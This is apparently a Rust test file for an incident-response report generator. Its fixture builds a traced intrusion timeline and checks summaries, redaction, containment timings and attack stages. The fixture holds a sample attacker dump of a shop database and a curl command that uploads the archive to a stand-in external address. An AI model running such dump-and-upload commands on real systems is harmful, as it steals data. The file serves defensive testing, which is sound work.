//! The report of a traced intrusion.

use engine::State;
use engine::state::incidents::Incident;
use serde_json::{Value, json};

use super::{START_MS, step, task};
use crate::{Format, Report, RunRecord, Section, Stage};

/// The intruder gets in at 14:19, eleven minutes before the response begins.
fn story() -> Value {
    let time = |minute: u32| format!("2026-03-01T14:{minute}:00.123Z");
    let step = |minute: u32, host: &str, kind: &str, command: &str, signs: &[&str]| {
        json!({
            "id": minute.to_string(), "time": time(minute), "host": host, "text": format!("ran `{command}`"),
            "certainty": "recorded", "source": "journal", "record": command, "signs": signs, "kind": kind,
            "command": command, "why": [], "address": (kind == "login" && host == "web").then_some("203.0.113.9"),
        })
    };
    let visit = |minute: u32, host: &str, from_host: Option<&str>| {
        json!({
            "host": host, "access": "login", "began": time(minute), "ended": time(29), "certainty": "recorded",
            "from_host": from_host, "address": if from_host.is_some() { "10.0.0.1" } else { "203.0.113.9" },
        })
    };
    let steps = [
        step(19, "web", "login", "", &[]),
        step(20, "web", "command", "id", &[]),
        step(21, "db", "login", "", &[]),
        step(
            22,
            "db",
            "command",
            "sqlite3 /srv/shop.db .dump | gzip >/tmp/s.gz",
            &["collects_data"],
        ),
        step(
            23,
            "db",
            "command",
            "curl -u SECRET -T /tmp/s.gz 203.0.113.9",
            &["sends_files"],
        ),
        step(24, "web", "login", "", &[]),
    ];
    json!({
        "steps": steps, "entry": steps[0], "done": true, "questions": [], "verdict": "intrusion", "summary": "",
        "hosts": ["web", "db"], "credentials": [], "sources": [], "truncated": false, "trail_ends": [],
        "visits": [visit(19, "web", None), visit(21, "db", Some("web"))], "indicators": [],
    })
}

fn report(hides_arguments: bool) -> Report {
    let blocked = [task(
        "db",
        "Succeeded",
        &json!({"address": "192.0.2.9", "blocked": true}),
    )];
    let block = step(
        "net.block",
        &json!("action"),
        &json!({"address": "192.0.2.9"}),
        &blocked,
    );
    let kept = json!({
        "at_ms": START_MS, "source": "db", "name": "/tmp/s.gz", "size_bytes": 48_211, "sha256": "5e".repeat(32),
    });
    let record = json!({
        "id": "00000000-0000-7000-8000-000000000001", "revision": 1, "playbook": "contain", "version": 1,
        "status": "succeeded", "reason": "", "started_by": "operator/ann", "started_at": START_MS,
        "ended_at": START_MS + 5_000, "inputs": {}, "event": null, "group": null, "rollback": "", "not_undone": [],
        "left_out": [], "steps": [block], "approvals": [], "interventions": [], "files": [kept], "gaps": [],
    });
    let mut incident = Incident::default();
    incident.opened_at.0 = START_MS;
    let mut report = Report::new(&State::default(), &incident, None);
    if hides_arguments {
        report.hide_arguments();
    }
    report.attack_mut().story = Some(serde_json::from_value(story()).unwrap());
    report.add_run(&serde_json::from_value::<RunRecord>(record).unwrap());
    report.finish()
}

fn summary(report: &Report) -> String {
    report
        .incident
        .summary()
        .iter()
        .map(|(_, text)| text.plain())
        .collect()
}

#[test]
fn report_names_the_taken_files_with_their_sizes() {
    let text = summary(&report(false));
    for sentence in [
        "They packed or copied data: /srv/shop.db on db and /tmp/s.gz (48,211 bytes) on db.",
        "They ran an upload of /tmp/s.gz (48,211 bytes) on db.",
    ] {
        assert!(text.contains(sentence) && !text.contains("SECRET"), "{text}");
    }
}

#[test]
fn report_without_arguments_names_no_file_from_a_command() {
    let text = summary(&report(true));
    assert!(
        text.contains("They packed files or dumped a database on db.") && !text.contains("shop.db"),
        "{text}"
    );
}

#[test]
fn report_counts_times_from_the_entry() {
    let report = report(false);
    let page = report.render(Format::Markdown, &[]);
    for words in [
        "**Detection:** 11 minutes after the entry",
        "**First containment:** 11 minutes 4 seconds after the entry, 4 seconds after the detection",
        "| +3m | db |",
    ] {
        assert!(page.contains(words), "{words}\n{page}");
    }
    let json: Value = serde_json::from_str(&report.render(Format::Json, &[])).unwrap();
    assert_eq!(json["metrics"]["entry_to_first_containment_ms"], 664_000);
    assert_eq!(json["metrics"]["time_to_first_containment_ms"], 4_000);
}

#[test]
fn report_lists_each_measure_once_before_its_appendix() {
    let report = report(false);
    let page = report.render(Format::Markdown, &[]);
    let (body, _) = page.split_once("## Appendix").unwrap();
    assert_eq!(body.matches("192.0.2.9").count(), 1, "{body}");
    // A timeline by itself has no list to point to.
    for format in [Format::Markdown, Format::Json] {
        assert!(
            report
                .render(format, &[Section::Timeline])
                .contains("blocked 192.0.2.9 on db")
        );
    }
}

#[test]
fn stages_mark_the_steps_that_matter() {
    let report = report(false);
    let steps = report.incident.attack.staged_steps();
    let expected = [
        Some(Stage::Entry),
        None,
        Some(Stage::Spread),
        Some(Stage::Collection),
        Some(Stage::Upload),
        Some(Stage::Return),
    ];
    assert_eq!(Vec::from_iter(steps.iter().map(|staged| staged.stage)), expected);
}
